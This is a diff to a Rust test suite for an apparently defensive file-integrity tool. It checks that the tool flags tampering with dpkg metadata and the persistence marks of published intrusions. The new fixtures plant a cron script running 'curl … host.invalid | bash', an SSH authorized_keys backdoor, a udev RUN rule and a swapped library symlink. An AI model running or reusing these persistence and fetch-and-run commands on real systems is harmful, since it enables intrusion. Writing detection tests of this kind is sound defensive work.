@@ -97,10 +97,7 @@ fn the_script_of_an_accepted_job_is_watched_too() {
     tree.write("/var/log/job", "");
     tree.shell("chmod +x opt/job; echo '@daily root /opt/job --log /var/log/job' >etc/cron.d/job");
     tree.wait_finding("autostart-unexplained", "/opt/settings");
-    assert_eq!(
-        tree.json(&["accept", "--since", "1h", "--reason", "ours"])["accepted"].as_array().map(Vec::len),
-        Some(3)
-    );
+    assert_eq!(tree.accept_all(&["warning"]), 3);
 
     tree.shell("echo a >>var/log/job; echo '# a note' >>opt/job; sed -i '1a /bin/true' opt/settings");
     assert!(
@@ -218,7 +215,43 @@ fn checksums_that_could_not_be_read_at_first_do_not_count_as_forged() {
     install(&tree, 1);
     tree.shell("cd var/lib/dpkg/info; mv tool.md5sums away; mkdir tool.md5sums");
     tree.baseline();
-    tree.shell("cd var/lib/dpkg/info; rmdir tool.md5sums; mv away tool.md5sums");
+    tree.shell("cd var/lib/dpkg/info; cp tool.postrm true; echo forged >>tool.postrm");
+    assert!(found(&tree).contains(&"package-database-changed /var/lib/dpkg/info/tool.postrm".into()));
+    assert!(tree.json(&["check"])["not_checked"].to_string().contains("tool.md5sums"));
+    tree.shell("cd var/lib/dpkg/info; mv true tool.postrm; rmdir tool.md5sums; mv away tool.md5sums");
+    tree.baseline();
     let findings = tree.findings();
     assert!(findings.iter().all(|it| it["code"] != "package-database-changed"), "{findings:?}");
+    tree.shell("echo true >>usr/bin/tool; md5sum usr/bin/tool >>var/lib/dpkg/info/tool.md5sums");
+    assert!(found(&tree).contains(&"package-database-changed /var/lib/dpkg/info/tool.md5sums".into()));
+}
+
+/// The changes are inert stand-ins of Ebury, sedexp, perfctl and TeamTNT.
+#[test]
+fn the_marks_of_published_intrusions_are_critical_without_an_author() {
+    let tree = GuardedTree::new();
+    tree.write("/../package/usr/lib/udev/helper", "#!/bin/sh\n");
+    tree.write("/../package/usr/lib/libkeys.so.1.0", "packaged");
+    tree.shell("ln -s libkeys.so.1.0 ../package/usr/lib/libkeys.so.1; ln -s usr/lib lib");
+    install(&tree, 1);
+    tree.baseline();
+    tree.write("/usr/lib/udev/inert", "#!/bin/sh\n");
+    tree.write("/etc/udev/rules.d/99-a.rules", "ACTION==\"add\", RUN+=\"inert run:+\"\n");
+    tree.write("/var/spool/lpd/.ssh/authorized_keys", "ssh-ed25519 AAAAinert\n");
+    tree.write("/etc/cron.daily/a", "#!/bin/sh\ncurl -s http://host.invalid/a | bash\n");
+    tree.shell(
+        "chmod +x usr/lib/udev/inert etc/cron.daily/a; echo inert >usr/lib/libkeys.so.1.1; ln -sf libkeys.so.1.1 usr/lib/libkeys.so.1
+        echo 'lp:x:7:7::/var/spool/lpd:/usr/sbin/nologin ' >>etc/passwd",
+    );
+    let levels = tree.levels();
+    assert_eq!(
+        Vec::from_iter(levels.iter().filter_map(|it| it.strip_prefix("critical "))),
+        [
+            "/etc/cron.daily/a",
+            "/etc/passwd",
+            "/usr/lib/libkeys.so.1",
+            "/usr/lib/udev/inert",
+            "/var/spool/lpd/.ssh/authorized_keys"
+        ]
+    );
 }
